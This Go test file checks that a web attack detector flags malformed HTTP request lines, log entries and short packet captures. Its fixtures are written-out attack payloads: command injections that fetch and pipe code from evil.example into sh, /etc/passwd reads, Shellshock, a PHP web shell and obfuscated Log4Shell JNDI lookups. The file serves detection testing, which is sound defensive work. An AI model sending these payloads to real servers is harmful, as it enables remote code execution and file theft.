package webattack

import (
	"net/netip"
	"slices"
	"strings"
	"testing"
	"time"

	"fengsui/analyze/alert"
	"fengsui/analyze/webattack/webtest"
	"fengsui/capture/event"
	"fengsui/capture/flow"
	"fengsui/capture/packettest"
)

func TestExploitsInAMalformedRequestLine(t *testing.T) {
	for line, want := range map[string]string{
		"GET /ping?ip=1; wget http://evil.example/a -O- | sh": "web-command-injection",
		"GET /a?id=1 union select 1,2,user()":                 "web-sql-injection",
		"GET / HTTP/1.1; cat /etc/passwd":                     "web-command-injection",
		"GET / () { :; }; /bin/bash -c id":                    "web-command-injection",
		"$(wget http://evil.example/a) / HTTP/1.1":            "web-command-injection",
		"GET/../../../../etc/passwd HTTP/1.1":                 "web-path-traversal",
		"/a?f=../../../../etc/passwd HTTP/1.0":                "web-path-traversal",
		"get /a?f=../../../../etc/passwd HTTP/1.1":            "web-path-traversal",
		"<script>alert(1)</script> / HTTP/1.1":                "web-xss",
		"<?php system($_GET['c']); ?> / HTTP/1.1":             "web-code-injection",
		"${jndi:ldap://evil.example/a}":                       "web-jndi-injection",
		"GET${jndi:ldap://evil.example/a b} / HTTP/1.1":       "web-jndi-injection",
		"%24%7Bjndi:ldap://evil.example/a%7D / HTTP/1.1":      "web-jndi-injection",
		"x${jndi:ldap://evil.example/a}":                      "web-jndi-injection",
		"x${jndi:ldap://evil.example/a} / HTTP/2.0":           "web-jndi-injection",
		"${jndi:ldap:${::-/}${::-/}evil.example/a}":           "web-jndi-injection",
		"GET http://${jndi:ldap://evil.example/a}/ HTTP/1.1":  "web-jndi-injection",
		"get /annual report (1).pdf HTTP/1.1":                 "",
		"GET /find?q=roads and bridges":                       "",
	} {
		for _, response := range []string{webtest.Response(400, ""), ""} {
			for _, end := range []string{"\r\nHost: a\r\n\r\n", "\n\n", "\r\n"} {
				got := rules(alertsOf(t, line+end, response))
				if want == "" && len(got) > 0 || want != "" && !slices.Contains(got, want) {
					t.Errorf("%q, answered with %.12q: got %v, want %q", line+end, response, got, want)
				}
			}
		}
	}
}

func TestAnOverlongRequestLineIsScanned(t *testing.T) {
	request := "GET /a?f=../../../../etc/passwd&b=" + strings.Repeat("z", 200_000) + " HTTP/1.1\r\n\r\n"
	if got := rules(alertsOf(t, request, "")); !slices.Contains(got, "web-path-traversal") {
		t.Errorf("got %v, want web-path-traversal", got)
	}
}

func TestALoggedRequestOfOneWordIsScanned(t *testing.T) {
	for request, want := range map[string]int{"${jndi:ldap://evil.example/a}": 1, `\x16\x03\x01|id`: 0, "-": 0} {
		var e event.Event
		e.Reset("nginx", time.Unix(1_800_000_000, 0))
		e.Str(event.EventModule, "nginx")
		e.Uint(event.HTTPResponseStatusCode, 400)
		e.Str(event.EventOriginal, `203.0.113.9 - - [07/Dec/2026:10:00:00 +0800] "`+request+`" 400 0 "-" "-"`)
		got := 0
		New(nil).NewJudge(func(*alert.Alert) { got++ }).Event(&e)
		if got != want {
			t.Errorf("%s: got %d alerts, want %d", request, got, want)
		}
	}
}

func TestMalformedLinesInShortCaptures(t *testing.T) {
	endings := map[string]func(*packettest.Conversation){
		"cut":       func(*packettest.Conversation) {},
		"closed":    func(c *packettest.Conversation) { c.Close() },
		"refused":   func(c *packettest.Conversation) { webtest.Send(c, flow.ToClient, webtest.Response(400, "")) },
		"bare page": func(c *packettest.Conversation) { webtest.Send(c, flow.ToClient, "<html>Bad request</html>\n") },
	}
	for _, line := range []string{
		"GET /run?cd /tmp; wget http://evil.example/a; sh a HTTP/1.1",
		"GET  /a?x=`wget http://evil.example/a`  HTTP/1.0",
		"GET\t/../../../../etc/passwd\tHTTP/1.0",
		"GET/a.cgi?cmd=cd+/tmp;wget+http://evil.example/a;sh+a",
		"FOO ../../../../etc/passwd\r\nHost: a",
		"/../../../../etc/passwd\r\n\r\n",
		"GET /a?x=1\nwget http://evil.example/a -O-|sh\n HTTP/1.1",
		"GET ../../../../etc/passwd",
		"get /../../../../etc/passwd",
		"POST /cgi-bin/;wget${IFS}http://evil.example/a",
		"DEBUG /a?f=../../../../etc/passwd",
		"XYZ /a?f=../../../../etc/passwd HTTP/9.9",
		"Get /a?f=../../../../etc/passwd http/1.1",
		"GET /a?f=../../../../etc/passwd\x00.png HTTP/1.1",
		"GET /${jndi:ldap://evil.example/a}HTTP/1.1",
		"${${::-j}ndi:rmi://evil.example/a} / HTTP/1.1",
	} {
		var missed []string
		for _, end := range []string{"\r\nHost: a\r\n\r\n", "\r\nContent-Length: 90\r\n\r\na", "\n", ""} {
			for name, finish := range endings {
				capture := packettest.NewCapture()
				conversation := capture.TCP(packettest.Client, netip.MustParseAddrPort("10.2.2.20:60001")).Handshake()
				webtest.Send(conversation, flow.ToServer, line+end)
				finish(conversation)
				if len(replayed(t, New(nil), capture)) == 0 {
					missed = append(missed, name+end)
				}
			}
		}
		if len(missed) > 0 {
			t.Errorf("%q: got no alert in the forms %q, want one in each", line, missed)
		}
	}
}

func TestCodeInPlaceOfARequestIsScanned(t *testing.T) {
	if got := rules(alertsOf(t, "<?php system($_GET['c']); ?>\r\n\r\n", "")); !slices.Contains(got, "web-code-injection") {
		t.Errorf("got %v, want web-code-injection", got)
	}
}
